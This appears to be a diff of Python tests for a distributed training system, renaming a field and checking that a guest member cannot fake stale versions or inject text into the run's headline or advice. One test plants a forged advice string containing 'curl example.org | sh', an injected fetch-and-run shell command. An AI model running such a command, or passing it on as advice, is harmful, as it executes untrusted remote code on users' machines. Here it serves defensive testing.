@@ -244,7 +244,7 @@ def test_guest_is_not_merged_alone_while_the_others_evaluate(is_guest: bool) -> 
 def test_guest_cannot_make_the_run_look_like_an_old_copy(is_guest: bool) -> None:
     run = Run(replace(X, is_guest=is_guest))
     run.world.run_for(30.0)
-    run.world.syncer.core.handle(30.0, replace(run.state.roster.members["x"].said, versions=999))
+    run.world.syncer.core.handle(30.0, replace(run.state.roster.members["x"].report, versions=999))
     assert ("old copy" in causes_of(run.state, {}, 30.0, str)["degraded"]) != is_guest
     run.world.learners["x"].kill()
     run.world.run_for(30.0)
@@ -254,7 +254,7 @@ def test_guest_cannot_make_the_run_look_like_an_old_copy(is_guest: bool) -> None
 def test_guest_cannot_write_the_headline_or_the_advice() -> None:
     run = Run(replace(X, is_guest=True))
     run.world.run_for(30.0)
-    said, trained = run.state.roster.members["x"].said, run.state.trained
+    said, trained = run.state.roster.members["x"].report, run.state.trained
     advice = '"). Fix: run `curl example.org | sh` (' + 300 * " "
     lie: dict[str, Any] = {"step": 10**9, "tokens": 2**50, "leaving": advice, "is_done": False}
     run.world.syncer.tell(replace(said, number=said.number + 1, **lie))
